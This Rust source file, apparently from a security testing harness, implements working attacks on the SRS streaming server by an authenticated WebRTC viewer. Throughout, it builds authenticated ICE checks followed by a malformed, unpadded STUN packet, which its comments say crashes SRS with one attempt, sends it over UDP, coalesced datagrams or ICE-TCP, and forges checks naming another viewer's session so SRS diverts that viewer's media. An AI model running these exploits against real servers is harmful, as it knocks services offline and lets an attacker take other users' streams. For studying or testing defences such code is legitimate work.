//! Attacks by an authenticated WebRTC viewer, whose address the edge has validated.

use super::attack::{Done, Target, connect, source};
use proto::wire::stun::{Class, IntegrityKey, Writer, kind};
use quinn_udp::{Transmit, UdpSockRef, UdpSocketState};
use std::{io, sync::Arc, time::Duration};
use tokio::{io::AsyncWriteExt as _, net::UdpSocket, time::Interval};
use tokio_util::sync::CancellationToken;

/// Attempts per second. A single one crashes SRS.
const PER_SECOND: u32 = 50;
/// SRS takes this for STUN, because it checks only the first byte. The attribute lacks its padding.
const SHORT_STUN: [u8; 25] = [0, 1, 0, 5, 0, 0, 0, 0, 0, 0, 0, 0, 0, 0, 0, 0, 0, 0, 0, 0, 0, 2, 0, 1, 0];
/// The minimal offer that SRS accepts from a viewer.
const OFFER: &str = include_str!("viewer.sdp");

/// What is sent after an authenticated ICE check.
#[derive(Debug, Clone, Copy)]
pub(super) enum Behind {
    /// [`SHORT_STUN`].
    ShortStun,
    /// The same, coalesced with a media packet of equal length, for a receiver that checks only the first datagram.
    Joined,
}

/// A WHEP session whose media is not read.
struct Viewer {
    /// The USERNAME of its checks.
    name: String,
    key: IntegrityKey,
}

impl Viewer {
    async fn open(target: &Target) -> io::Result<Self> {
        let url = format!("http://{}/rtc/v1/whep/{}", target.http, target.stream);
        let http = reqwest::Client::builder().no_proxy().build().map_err(io::Error::other)?;
        let offer = http.post(url).header("Content-Type", "application/sdp").body(OFFER.replace('\n', "\r\n"));
        let answer = offer.send().await.and_then(reqwest::Response::error_for_status).map_err(io::Error::other)?;
        let answer = answer.text().await.map_err(io::Error::other)?;
        let value = |text: &str, name: &str| {
            let found = text.lines().find_map(|line| line.strip_prefix(name)).map(str::to_owned);
            found.ok_or_else(|| io::Error::other(format!("no {name} in an offer or answer")))
        };
        let name = format!("{}:{}", value(&answer, "a=ice-ufrag:")?, value(OFFER, "a=ice-ufrag:")?);
        Ok(Self { name, key: IntegrityKey::new(&value(&answer, "a=ice-pwd:")?) })
    }

    /// An authenticated ICE check, optionally with a second USERNAME.
    fn check(&self, another: Option<&str>) -> Vec<u8> {
        let mut bytes = Vec::new();
        let writer =
            Writer::binding(Class::Request, &[7; 12], &mut bytes).attribute(kind::USERNAME, self.name.as_bytes());
        let writer = another.into_iter().fold(writer, |writer, name| writer.attribute(kind::USERNAME, name.as_bytes()));
        writer.integrity(&self.key).fingerprint();
        bytes
    }
}

/// Sends an ICE check by UDP, and then the payload from the validated address.
pub(super) async fn by_udp(target: Target, behind: Behind, done: Arc<Done>, stop: CancellationToken) -> io::Result<()> {
    let check = Viewer::open(&target).await?.check(None);
    let socket = UdpSocket::bind(source(0)).await?;
    let state = UdpSocketState::new(UdpSockRef::from(&socket))?;
    let media = [&[0x80, 96][..], &[0; SHORT_STUN.len() - 2]].concat();
    let contents = match behind {
        Behind::ShortStun => SHORT_STUN.to_vec(),
        Behind::Joined => [&media[..], &SHORT_STUN].concat(),
    };
    let segment_size = Some(SHORT_STUN.len()).filter(|size| *size < contents.len());
    let transmit = Transmit { destination: target.rtc, ecn: None, contents: &contents, segment_size, src_ip: None };
    let mut ticks = ticks();
    while next(&mut ticks, &stop).await {
        socket.send_to(&check, target.rtc).await?;
        state.try_send(UdpSockRef::from(&socket), &transmit)?;
        done.sent();
    }
    Ok(())
}

/// The same by ICE-TCP, in frames of RFC 4571.
pub(super) async fn by_tcp(target: Target, done: Arc<Done>, stop: CancellationToken) -> io::Result<()> {
    let check = Viewer::open(&target).await?.check(None);
    let length = |bytes: &[u8]| u16::try_from(bytes.len()).unwrap_or(u16::MAX).to_be_bytes();
    let frames = [&length(&check)[..], &check, &length(&SHORT_STUN), &SHORT_STUN].concat();
    let mut stream = connect(target.rtc, 0).await?;
    let mut ticks = ticks();
    while next(&mut ticks, &stop).await {
        stream.write_all(&frames).await?;
        done.sent();
    }
    Ok(())
}

/// Sends authenticated checks that also name another viewer's session. SRS would divert that viewer's media here.
pub(super) async fn two_names(target: Target, done: Arc<Done>, stop: CancellationToken) -> io::Result<()> {
    let check = Viewer::open(&target).await?.check(Some(&target.viewer));
    let socket = UdpSocket::bind(source(0)).await?;
    let mut ticks = ticks();
    while next(&mut ticks, &stop).await {
        socket.send_to(&check, target.rtc).await?;
        done.sent();
    }
    Ok(())
}

fn ticks() -> Interval {
    tokio::time::interval(Duration::from_secs(1) / PER_SECOND)
}

/// Waits for the next tick. Returns false once stopped.
async fn next(ticks: &mut Interval, stop: &CancellationToken) -> bool {
    tokio::select! {
        () = stop.cancelled() => false,
        _ = ticks.tick() => true,
    }
}
